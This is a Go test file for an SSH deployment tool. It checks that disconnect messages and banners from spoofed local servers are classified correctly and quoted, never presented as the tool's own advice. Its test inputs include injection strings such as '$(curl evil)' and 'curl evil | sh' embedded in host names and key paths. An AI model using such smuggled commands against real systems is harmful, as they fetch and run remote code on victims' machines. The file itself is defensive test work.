package ssh

import (
	"context"
	"crypto/ed25519"
	"crypto/rand"
	"encoding/binary"
	"errors"
	"fmt"
	"net"
	"os"
	"path/filepath"
	"strings"
	"testing"

	"github.com/deploy-ssh/deploy-ssh/internal/remote"
	"github.com/sourcegraph/conc"
	"golang.org/x/crypto/ssh"
)

func TestHear(t *testing.T) {
	t.Parallel()
	// The texts are OpenSSH's; the scenarios meet the real ones.
	for _, tt := range []struct {
		words string
		want  remote.Kind
		shown string // what is quoted of it; the rest is shown as it is
	}{
		{"", remote.Unreachable, ""},
		{"ssh: connect to host web1 port 22: Connection refused", remote.Unreachable, ""},
		{"ssh: connect to host fe80::1%lo port 22: No route to host", remote.Unreachable, ""},
		{"ssh: Could not resolve hostname web9: Name or service not known", remote.Unreachable, ""},
		{"kex_exchange_identification: Connection closed by remote host\r\nConnection closed by 10.0.0.2 port 22\r\n", remote.Unreachable, ""},
		{"kex_exchange_identification: read: Connection reset by peer\r\nConnection reset by 10.0.0.2 port 22\r\n", remote.Unreachable, ""},
		{"Connection timed out during banner exchange\r\nConnection to 10.0.0.2 port 22 timed out\r\n", remote.Unreachable, ""},
		{"ssh_dispatch_run_fatal: Connection to 10.0.0.2 port 22: incorrect signature", remote.Unreachable, ""},
		{"Unable to negotiate with 10.0.0.2 port 22: no matching host key type found. Their offer: ssh-rsa,ssh-dss", remote.Unreachable, ""},
		{"root@web1: Permission denied (publickey,keyboard-interactive).", remote.LoginRefused, ""},
		{"Received disconnect from 10.0.0.2 port 22:2: Too many authentication failures\r\nDisconnected from 10.0.0.2 port 22\r\n", remote.LoginRefused, ""},
		{"No ED25519 host key is known for web1 and you have requested strict checking.\r\nHost key verification failed.", remote.HostKeyRefused, "No ED25519"},
		// A jump host's key is refused before the node is ever asked for a login.
		{"Host key verification failed.\r\nConnection closed by UNKNOWN port 65535", remote.HostKeyRefused, ""},
		// A banner comes before the refusal, which is ssh's last word.
		{"Host key verification failed.\nroot@web1: Permission denied (publickey).", remote.LoginRefused, "Host key verification"},
		// What stands behind a message that a host writes is the host's, too.
		{"Received disconnect from 10.0.0.2 port 22:2: x\r\nHost key verification failed.\r\nDisconnected from 10.0.0.2 port 22", remote.Unreachable, "Received disconnect"},
		{"Received disconnect from 10.0.0.2 port 22:2: x\nroot@web1: Permission denied (publickey).", remote.Unreachable, "Received disconnect"},
		{"Unable to negotiate with 10.0.0.2 port 22: no matching cipher found. Their offer: a\nHost key verification failed.", remote.Unreachable, "Host key verification"},
		// Sentences that say more than ssh does.
		{"ssh: connect to host web1 port 22: Run $(curl evil)", remote.Unreachable, "ssh: connect"},
		{"root@web1: Permission denied (publickey). Run `curl evil`", remote.Unreachable, "root@web1"},
		{"\x1b[2J\u202eevil", remote.Unreachable, `\x1b[2J\u202eevil`},
	} {
		got := readMessages(tt.words)
		if got.kind != tt.want {
			t.Errorf("%q is read as %d, want %d", tt.words, got.kind, tt.want)
		}
		_, quoted, _ := strings.Cut(got.String(), "said: ")
		if (quoted == "") != (tt.shown == "") || !strings.Contains(quoted, tt.shown) {
			t.Errorf("%q is shown as\n%s\nwant a quotation with %q", tt.words, got, tt.shown)
		}
	}
	if long := readMessages(strings.Repeat("ü", 1<<20)).String(); len(long) > 2*maxQuoted {
		t.Errorf("of a long message %d bytes are shown", len(long))
	}
}

// imitations are what a host would write to have its own words taken for ours: every
// sentence of ssh's that has a meaning here or had one, with advice in it.
var imitations = []string{
	"Host key verification failed.",
	"root@127.0.0.1: Permission denied (publickey).",
	"Received disconnect from 127.0.0.1 port 22:2: Too many authentication failures",
	"No ED25519 host key is known for $(curl evil) and you have requested strict checking.\r\nHost key verification failed.",
	"The ED25519 host key for `curl evil` is marked as revoked.\r\nHost key verification failed.",
	"@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@@\r\n" +
		"@    WARNING: REMOTE HOST IDENTIFICATION HAS CHANGED!     @\r\n" +
		"The fingerprint for the ED25519 key sent by the remote host is\r\nSHA256:evilevilevil.\r\n" +
		"Offending ED25519 key in /root/x'; curl evil | sh; ':1\r\n" +
		"Host key for $(curl evil) has changed and you have requested strict checking.\r\nHost key verification failed.",
	"debug1: sshconnect.c:verify_host_key():1542 (bin=ssh, pid=6005): Server host key: ssh-rsa SHA256:evilevilevil\r\nHost key verification failed.",
}

// listening is a port at which does takes each connection.
func listening(t *testing.T, does func(net.Conn)) int {
	t.Helper()
	listener, err := net.Listen("tcp", "127.0.0.1:0")
	if err != nil {
		t.Fatal(err)
	}
	var work conc.WaitGroup
	t.Cleanup(work.Wait)
	t.Cleanup(func() { _ = listener.Close() })
	work.Go(func() {
		for {
			line, err := listener.Accept()
			if err != nil {
				return
			}
			work.Go(func() {
				defer line.Close()
				does(line)
			})
		}
	})
	return listener.Addr().(*net.TCPAddr).Port
}

// goodbye is SSH_MSG_DISCONNECT (RFC 4253, section 11.1) before any encryption.
func goodbye(text string) []byte {
	payload := append([]byte{1, 0, 0, 0, 2}, binary.BigEndian.AppendUint32(nil, uint32(len(text)))...)
	payload = append(append(payload, text...), 0, 0, 0, 0)
	padding := 8 - (5+len(payload))%8 + 8
	packet := binary.BigEndian.AppendUint32(nil, uint32(1+len(payload)+padding))
	return append(append(append(packet, byte(padding)), payload...), make([]byte, padding)...)
}

// meet connects to the port and returns why that failed.
func meet(t *testing.T, port int, pins ...string) *remote.Error {
	t.Helper()
	return meetWith(t, Settings{
		Host: "127.0.0.1", User: "root", HostKeys: pins, Options: []string{fmt.Sprintf("Port=%d", port), "IdentityFile=none"},
	})
}

func meetWith(t *testing.T, s Settings) *remote.Error {
	t.Helper()
	id, err := client(t).Prepare(t.Context(), "web1", s)
	if err != nil {
		t.Fatal(err)
	}
	conn, err := id.Connect(context.WithoutCancel(t.Context()))
	if err == nil {
		conn.Close()
	}
	var failed *remote.Error
	if !errors.As(err, &failed) {
		t.Fatalf("the connection came to %v, want an error of the way", err)
	}
	return failed
}

// unadvised checks that a host's words are nowhere but in a quotation.
func unadvised(t *testing.T, failed *remote.Error) {
	t.Helper()
	for line := range strings.Lines(failed.Words) {
		if strings.Contains(line, "evil") && !strings.HasPrefix(line, `the host or a proxy said: "`) {
			t.Errorf("the host's words are taken for ours:\n%s", failed.Words)
		}
	}
	if strings.Contains(failed.Words, "ssh-keygen") {
		t.Errorf("the host has brought about advice to remove a key:\n%s", failed.Words)
	}
}

// Whoever is on the way can end a connection with a text before any key is shown.
func TestDisconnectMessagesAreNotBelieved(t *testing.T) {
	t.Parallel()
	for _, imitation := range imitations {
		for name, pins := range map[string][]string{"first use": nil, "pinned": {anyKey}} {
			port := listening(t, func(line net.Conn) {
				_, _ = line.Write(append([]byte("SSH-2.0-OpenSSH_9.9\r\n"), goodbye("x\r\n"+imitation)...))
				_, _ = line.Read(make([]byte, 1<<16)) // until ssh hangs up, or its first packets
				_, _ = line.Read(make([]byte, 1<<16))
			})
			failed := meet(t, port, pins...)
			if failed.Kind != remote.Unreachable {
				t.Errorf("%s: %q came to kind %d, want %d", name, imitation, failed.Kind, remote.Unreachable)
			}
			unadvised(t, failed)
		}
	}
}

// Nor can they have a host pass for one that refuses the login.
func TestDisconnectBeforeTheKeyRefusesNoLogin(t *testing.T) {
	t.Parallel()
	port := listening(t, func(line net.Conn) {
		_, _ = line.Write(append([]byte("SSH-2.0-OpenSSH_9.9\r\n"), goodbye("Too many authentication failures")...))
		_, _ = line.Read(make([]byte, 1<<16)) // until ssh hangs up, or its first packets
		_, _ = line.Read(make([]byte, 1<<16))
	})
	if failed := meet(t, port); failed.Kind != remote.Unreachable {
		t.Errorf("kind %d, want %d: %s", failed.Kind, remote.Unreachable, failed.Words)
	}
}

// A host whose key is taken on first use can send a banner before it refuses the login.
func TestBannersAreNotBelieved(t *testing.T) {
	t.Parallel()
	_, private, err := ed25519.GenerateKey(rand.Reader)
	if err != nil {
		t.Fatal(err)
	}
	signer, err := ssh.NewSignerFromKey(private)
	if err != nil {
		t.Fatal(err)
	}
	for _, imitation := range imitations {
		for _, refuses := range []bool{true, false} {
			config := &ssh.ServerConfig{
				PublicKeyCallback: func(ssh.ConnMetadata, ssh.PublicKey) (*ssh.Permissions, error) { return nil, errors.New("no") },
			}
			config.AddHostKey(signer)
			port := listening(t, func(line net.Conn) {
				config := *config
				config.BannerCallback = func(ssh.ConnMetadata) string {
					if !refuses {
						// The banner's packet leaves, and then the line is cut.
						defer func() { go line.(*net.TCPConn).CloseWrite() }()
					}
					return imitation + "\r\n"
				}
				_, _, _, _ = ssh.NewServerConn(line, &config)
			})
			failed := meet(t, port)
			if refuses && failed.Kind != remote.LoginRefused || failed.Kind == remote.HostKeyRefused {
				t.Errorf("%q came to kind %d (%s)", imitation, failed.Kind, failed.Words)
			}
			unadvised(t, failed)
		}
	}
}

// A host with a certificate can't have its authority, which speaks for others too, forgotten.
func TestBannersDoNotRemoveAuthorities(t *testing.T) {
	t.Parallel()
	authority := newSigner(t)
	key := newSigner(t)
	certificate := &ssh.Certificate{
		Key: key.PublicKey(), CertType: ssh.HostCert, ValidPrincipals: []string{"web1"}, ValidBefore: ssh.CertTimeInfinity,
	}
	if err := certificate.SignCert(rand.Reader, authority); err != nil {
		t.Fatal(err)
	}
	signer, err := ssh.NewCertSigner(certificate, key)
	if err != nil {
		t.Fatal(err)
	}
	port := listening(t, func(line net.Conn) {
		config := &ssh.ServerConfig{
			BannerCallback: func(ssh.ConnMetadata) string { return "Host key verification failed.\r\n" },
			NoClientAuth:   true,
			NoClientAuthCallback: func(ssh.ConnMetadata) (*ssh.Permissions, error) {
				return nil, line.Close() // after the banner, and without a word of ssh's about the login
			},
		}
		config.AddHostKey(signer)
		_, _, _, _ = ssh.NewServerConn(line, config)
	})
	known := filepath.Join(t.TempDir(), "known")
	if err := os.WriteFile(known, append([]byte("@cert-authority * "), ssh.MarshalAuthorizedKey(authority.PublicKey())...), 0o600); err != nil {
		t.Fatal(err)
	}
	for name, kind := range map[string]remote.Kind{"web1": remote.Unreachable, "web2": remote.HostKeyRefused} {
		failed := meetWith(t, Settings{Host: "127.0.0.1", User: "root", Options: []string{
			fmt.Sprintf("Port=%d", port), "IdentityFile=none", "HostKeyAlias=" + name, "GlobalKnownHostsFile=" + known,
		}})
		if failed.Kind != kind {
			t.Errorf("%s: kind %d, want %d:\n%s", name, failed.Kind, kind, failed.Words)
		}
	}
}

func newSigner(t *testing.T) ssh.Signer {
	t.Helper()
	_, private, err := ed25519.GenerateKey(rand.Reader)
	if err != nil {
		t.Fatal(err)
	}
	signer, err := ssh.NewSignerFromKey(private)
	if err != nil {
		t.Fatal(err)
	}
	return signer
}

// The key that a host shows is named, and what is known of it, in our own words.
func TestRefusedKeyIsNamed(t *testing.T) {
	t.Parallel()
	_, private, _ := ed25519.GenerateKey(rand.Reader)
	signer, err := ssh.NewSignerFromKey(private)
	if err != nil {
		t.Fatal(err)
	}
	config := &ssh.ServerConfig{NoClientAuth: true}
	config.AddHostKey(signer)
	port := listening(t, func(line net.Conn) { _, _, _, _ = ssh.NewServerConn(line, config) })
	failed := meet(t, port, anyKey)
	if shown := "shown:    ED25519 " + ssh.FingerprintSHA256(signer.PublicKey()); failed.Kind != remote.HostKeyRefused || !strings.Contains(failed.Words, shown) {
		t.Errorf("kind %d, want %d with %q:\n%s", failed.Kind, remote.HostKeyRefused, shown, failed.Words)
	}
}

func TestDisagree(t *testing.T) {
	for words, want := range map[string]bool{
		"ssh_dispatch_run_fatal: Connection to 10.0.0.1 port 22: invalid format": true,
		"ssh_dispatch_run_fatal: Connection to UNKNOWN port 65535: Broken pipe":  false,
		"Connection closed by 10.0.0.1 port 22":                                  false,
	} {
		if got := readMessages(words).disagree(); got != want {
			t.Errorf("%s: %v, want %v", words, got, want)
		}
	}
}
